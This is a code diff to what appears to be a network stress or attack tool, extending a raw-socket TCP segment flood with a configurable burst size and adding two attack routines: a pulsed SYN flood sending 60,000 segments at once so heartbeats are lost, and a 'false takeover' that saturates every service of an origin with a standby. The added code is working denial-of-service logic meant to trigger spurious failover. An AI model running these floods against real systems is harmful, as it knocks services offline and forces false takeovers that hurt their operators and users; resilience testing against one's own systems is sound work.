@@ -205,8 +205,8 @@ def dashboard_files(target):
     return load.finish("downloads")
 
 
-def flood_with_segments(target, flags):
-    """Sends 30,000 bare TCP segments a second. Answering them all would take most of the cap."""
+def flood_with_segments(target, flags, at_once=30):
+    """Sends 30,000 bare TCP segments a second, so many `at_once`. Answering them all would take most of the cap."""
 
     def segment(port):
         header = struct.pack(">HH8sBBH", port, target.origin[1], os.urandom(8), 5 << 4, flags, 1024)
@@ -218,7 +218,7 @@ def flood_with_segments(target, flags):
     answers = drop_and_count(f"tcp sport {target.origin[1]}")
     with socket.socket(socket.AF_INET, socket.SOCK_RAW, socket.IPPROTO_TCP) as raw:
         for number in range(int(len(segments) * target.time_left())):
-            if number % 30 == 0:
+            if number % at_once == 0:
                 time.sleep(max(0, began + number / len(segments) - time.time()))
                 if not target.time_left():
                     break
@@ -237,3 +237,15 @@ def syn_flood(target):
 def ack_flood(target):
     "ACKs for no connection. The kernel answers each with a reset."
     return flood_with_segments(target, ACK)
+
+
+@attack(standby=True)
+def pulsed_syn_flood(target):
+    "The same SYNs, saved up for two seconds at a time, so that the flood is forgotten between pulses and heartbeats may be lost in them."
+    return flood_with_segments(target, SYN, at_once=60_000)
+
+
+@attack(standby=True)
+def false_takeover(target):
+    "Loads every service of an origin that has a standby, so that its heartbeats may find no room in the cap."
+    return every_service(target)
